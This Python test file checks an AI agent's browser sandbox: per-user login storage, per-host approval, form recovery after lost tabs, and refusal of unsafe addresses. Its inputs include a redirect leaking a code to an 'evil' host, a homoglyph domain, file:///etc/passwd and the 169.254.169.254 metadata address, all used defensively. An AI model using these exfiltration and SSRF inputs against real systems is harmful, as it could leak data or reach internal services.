"""An agent's browser, with real Chromium and a local site."""

from __future__ import annotations

from collections.abc import AsyncIterator
from dataclasses import dataclass
from pathlib import Path
from typing import Any

import pytest

from coordinator.common.config.sdk import BrowserSettings
from coordinator.common.config.settings import ClusterConfig
from tests.support.apps.browsing import Call, click, fill, make_app
from tests.support.servers.web_shop import WebShop, web_shop
from worker_agent.common.sandbox import network
from worker_agent.testing import AppTester

pytestmark = pytest.mark.full


@dataclass
class Chat:
    """A user's thread."""

    tester: AppTester
    shop: WebShop
    user: str = "ann"
    thread: str = "main"

    def open(self, path: str, host: str = "shop") -> Call:
        return {"tool": "browser_open", "url": self.shop.url(path, host)}

    async def start(self, *calls: Call, message: str = "Use shop.localhost.") -> str:
        arguments = {"calls": calls}
        return await self.tester.post("chat", message, user=self.user, thread=self.thread, arguments=arguments)

    async def answer(self, turn: str, question: str, *, is_yes: bool = True) -> None:
        (signal,) = self.tester.waits_for(turn)
        events = self.tester.transcript(self.thread, user=self.user)
        assert question in [each.text for each in events if each.type == "approval"][-1]
        await self.tester.signal(turn, signal, is_yes, sender="user")

    async def finish(self, turn: str) -> list[Any]:
        assert not self.tester.waits_for(turn)
        return list(await self.tester.result(turn))

    async def run(self, *calls: Call, allows: tuple[str, ...] = (), message: str = "Use shop.localhost.") -> list[Any]:
        """Run a turn that asks exactly these questions, and return its tools' results."""
        turn = await self.start(*calls, message=message)
        for question in allows:
            await self.answer(turn, question)
        return await self.finish(turn)

    async def lose_tab(self) -> None:
        """Leave only what is stored, as on another worker."""
        await self.tester._runner.forget(self.user)


READ = {"tool": "browser_read"}
ACT = ('click and type on "shop.localhost"',)


@pytest.fixture
async def chat(chromium_binary: Path) -> AsyncIterator[Chat]:
    settings = BrowserSettings(executable=str(chromium_binary), sandbox=False, allowed_hosts=("127.0.0.1",), tabs_max=2)
    async with web_shop() as shop:
        app = make_app(shop.url("/redirect?to={query}", "search"))
        async with AppTester(app, ClusterConfig(browser=settings)) as tester:
            yield Chat(tester, shop)


@pytest.fixture
def resolved_names(monkeypatch: pytest.MonkeyPatch) -> set[str]:
    """The hosts that the proxy has looked up. Even a lookup would tell a stranger what is in the name."""
    names: set[str] = set()
    resolve = network._resolve

    def record(name: str) -> Any:
        names.add(name)
        return resolve(name)

    monkeypatch.setattr(network, "_resolve", record)
    return names


async def test_a_login_is_kept_until_it_is_forgotten(chat: Chat) -> None:
    """It asks once. The login serves the user's other threads, but no other user, and the model never sees it."""
    other_thread = Chat(chat.tester, chat.shop, thread="other")
    account = chat.open("/account")
    assert "No cookie\nNo token" in (await other_thread.run(account))[0]
    typing = fill('textbox "Name"', "ann"), fill('textbox "Password"', "hunter2"), READ, click('button "Sign in"')
    *_, typed, signed_in = await chat.run(chat.open("/login"), *typing, allows=ACT)
    assert 'textbox "Name": ann' in typed
    assert "hunter2" not in typed
    assert "Has cookie\nHas token" in signed_in
    assert chat.shop.posts == [("/session", "name=ann&password=hunter2")]

    assert "Has cookie\nHas token" in (await other_thread.run(account))[0]
    await chat.lose_tab()
    assert "Has cookie\nHas token" in (await chat.run(READ))[0]
    assert "No cookie\nNo token" in (await Chat(chat.tester, chat.shop, user="bob").run(account))[0]

    await other_thread.run(account)
    _, closed = await chat.run({"tool": "browser_forget", "site": "shop.localhost"}, READ)
    assert closed == "No page is open. Open one first."
    assert "No cookie\nNo token" in (await other_thread.run(account))[0]
    await chat.run(chat.open("/login"), fill('textbox "Name"', "ann", press_enter=True), allows=ACT)
    await other_thread.run(chat.open("/logout"))
    assert "No cookie\nNo token" in (await chat.run(account))[0]


async def test_no_request_reaches_a_host_that_the_user_has_not_allowed(chat: Chat, resolved_names: set[str]) -> None:
    """Not by a URL, a redirect, a search, a link, a new tab, a script or a form. The page goes on after a yes."""
    leak = chat.shop.url("/page?code=1234", "evil")
    await chat.run(chat.open("/links"), fill('textbox "Card"', "4242"), allows=ACT)
    attempts = {
        "other": click('link "Away"'),
        "popup": click('link "Foreign tab"'),
        "script": click('button "Script"'),
        "pay": click('button "Pay"'),
        "evil": chat.open(f"/redirect?to={leak}"),
        "1234.shop": chat.open("/page", "1234.shop"),
        "xn--shp-ted": chat.open("/page", "sh\N{CYRILLIC SMALL LETTER O}p"),
        "hidden": {"tool": "browser_open", "url": chat.shop.url("\\@shop.localhost/", "hidden")},
        "bang": {"tool": "browser_search", "query": chat.shop.url("/page", "bang")},
    }
    for host, call in attempts.items():
        turn = await chat.start(call)
        await chat.answer(turn, f'open pages of "{host}.localhost"', is_yes=False)
        (refusal,) = await chat.finish(turn)
        assert f"{host}.localhost" in refusal
        assert "not allowed" in refusal
    assert resolved_names == {"shop.localhost", "search.localhost"}

    stopped, paid = await chat.run(click('button "Pay"'), click('button "Pay"'), allows=('"pay.localhost"',))
    assert "was not sent" in stopped
    assert "Thank you" in paid
    assert chat.shop.posts == [("/buy", "card=4242")]
    _, away = await chat.run(chat.open("/links"), click('link "Away"'), allows=('"other.localhost"',))
    assert chat.shop.url("/page", "other") in away


async def test_a_script_leaves_a_page_that_is_still_loading(chat: Chat) -> None:
    """Such a page fires no load event, and may have no body. The user is asked, and nothing waits for a timeout."""
    away = chat.open(f"/leave?to={chat.shop.url('/page', 'other')}")
    assert await chat.tester.run("read", {"url": away["url"]}, user="ann") == ["", "other.localhost"]
    (page,) = await chat.run(away, allows=('"other.localhost"',))
    assert page.startswith("Part 1")
    assert "A page" in page
    assert "A page" in (await chat.run(away))[0]
    assert await chat.tester.run("read", {"url": away["url"]}, user="ann") == ["A page", ""]

    for link, questions in {"Here": (*ACT, '"clicked.localhost"'), "There": ('"popup.localhost"',)}.items():
        _, page = await chat.run(chat.open("/leaving"), click(f'link "{link}"'), allows=questions)
        assert "A page" in page
    for target in ("/nothing", "/archive", "meeting://join"):
        (page,) = await chat.run(chat.open(f"/leave?text=Wait&to={target}"))
        assert page.startswith("Part 1")
        assert page.endswith("Wait")


async def test_a_form_of_several_steps_survives_the_loss_of_its_tab(chat: Chat) -> None:
    """Typed text comes back, and no form is sent twice. What a script has kept is reported as lost."""
    await chat.run(chat.open("/order"), fill('textbox "Item"', "hat"), fill('combobox "Size"', "Large"), allows=ACT)
    for call in (click('button "Next"'), fill('textbox "Street"', "Elm"), click('button "Buy"'), READ):
        await chat.lose_tab()
        (page,) = await chat.run(call)
    assert "Thank you" in page
    assert chat.shop.posts == [
        ("/address", "item=hat&size=Large"),
        ("/buy", "street=Elm&order=item%3Dhat%26size%3DLarge"),
    ]

    chat.shop.visits.clear()
    first_steps = chat.open("/wizard"), fill('textbox "Item"', "cap"), click('button "Next"')
    await chat.run(*first_steps)
    await chat.run(fill('textbox "Street"', "Oak"), click('button "Buy"'))
    await chat.run(*first_steps)
    await chat.lose_tab()
    (lost,) = await chat.run(click('button "Buy"'))
    assert "loaded again" in lost
    assert chat.shop.posts == [("/buy", "item=cap&street=Oak")]


async def test_only_the_control_that_the_model_saw_is_clicked(chat: Chat) -> None:
    """A row that has moved is followed, and one that was replaced is not. A countdown refuses no click."""
    turn = await chat.start(chat.open("/list"), click('button "Delete"'))
    chat.shop.items = ["Plums", "Pears", "Apples"]
    await chat.answer(turn, ACT[0])
    await chat.finish(turn)
    assert chat.shop.posts == [("/delete", "Apples")]

    for before, after in ((["Figs", "Pears"], ["Dates", "Pears"]), (["Figs"], ["Dates"])):
        chat.shop.items = before
        await chat.run(chat.open("/list"))
        chat.shop.items = after
        await chat.lose_tab()
        (refusal,) = await chat.run(click('button "Delete"'))
        assert "Nothing was clicked" in refusal
    *_, stale = await chat.run(chat.open("/slow"), chat.open("/page"), click('button "Buy"'))
    assert "Nothing was clicked" in stale
    await chat.run(chat.open("/clock"), click('button "Buy"'))
    assert chat.shop.posts == [("/delete", "Apples"), ("/buy", "")]


@pytest.mark.campaign
async def test_dialogs_new_tabs_and_frames(chat: Chat) -> None:
    """A dialog is cancelled unless the model accepts it, a new tab is followed, and a frame's site is asked about."""
    erase = 'button "Erase"'
    _, cancelled, locked = await chat.run(chat.open("/dialog"), click(erase), click('button "Locked"'), allows=ACT)
    assert "Dialog: 'Really?' (cancelled" in cancelled
    assert "disabled" in locked.partition("\n")[0]
    assert not chat.shop.posts
    await chat.run(click(erase, dialog_answer="OK"))
    assert chat.shop.posts == [("/buy", "sure")]

    links = chat.open("/links")
    _, new_tab, _, _, opener = await chat.run(
        links, click('link "New tab"'), links, click('button "Window"'), click('button "Close"')
    )
    assert 'heading "A page"' in new_tab
    assert "Title: 'Signed in'" in opener
    await chat.run(chat.open("/frame"), fill('textbox "Item"', "hat"), allows=('type on "widget.localhost"',))


async def test_a_pdf_is_shown_as_its_text(chat: Chat) -> None:
    """It is requested once, whether it is opened or clicked, and its text is no markup."""
    opened, huge, other = await chat.run(chat.open("/terms.pdf"), chat.open("/huge.pdf"), chat.open("/file"))
    assert "Rent is <b>due</b>" in opened
    assert [each.path for each in chat.shop.visits].count("/terms.pdf") == 1
    assert "larger than 20 MB" in huge
    assert "not a PDF" in other

    _, in_new_tab = await chat.run(chat.open("/papers"), click('link "Stored"'), allows=ACT)
    assert "[Page 1]\nStored" in in_new_tab
    _, clicked = await chat.run(chat.open("/papers"), click('link "Terms"'))
    assert "Rent is" in clicked
    await chat.lose_tab()
    assert "Rent is" in (await chat.run(READ))[0]


async def test_long_pages_and_failures_are_put_in_words(chat: Chat) -> None:
    """The turn goes on after each."""
    first, last, missing, download, file, private, unreachable, again = await chat.run(
        chat.open("/long"),
        {"tool": "browser_read", "part": 3},
        chat.open("/missing"),
        chat.open("/archive"),
        {"tool": "browser_open", "url": "file:///etc/passwd"},
        {"tool": "browser_open", "url": "http://169.254.169.254/"},
        {"tool": "browser_open", "url": "http://shop.localhost:2/"},
        chat.open("/page"),
        message="Try shop.localhost and 169.254.169.254",
    )
    assert first.startswith("Part 1 of 3.")
    assert "Paragraph 999 " in last
    assert "HTTP status: 404" in missing
    assert download.startswith("The page could not be loaded: Download")
    assert file.startswith("That is not a web address.")
    assert private.startswith("That address is private")
    assert unreachable.startswith("The page could not be loaded")
    assert 'heading "A page"' in again


async def test_a_withdrawn_question_allows_nothing(chat: Chat) -> None:
    """The history says so, and the site is not named by the model's own words. Outside a thread, nobody is asked."""
    await chat.start(chat.open("/page", "evil"))
    later = await chat.tester.post("last_result", "Never mind.", user="ann", thread="main")
    assert "not approved and did not run" in await chat.tester.result(later)

    def watch(host: str) -> Call:
        return {"tool": "watch", "url": chat.shop.url("/", host)}

    assert await chat.run(watch("shop"), watch("evil"), watch("evil"), allows=('"evil.localhost"',)) == [True] * 3
    arguments = {"message": "See news.localhost", "calls": [watch("news"), watch("evil"), chat.open("/", "new")]}
    named, approved, refusal = await chat.tester.run("chat", arguments, user="ann")
    assert named is approved is True
    assert "cannot be asked" in refusal
    assert not chat.shop.visits
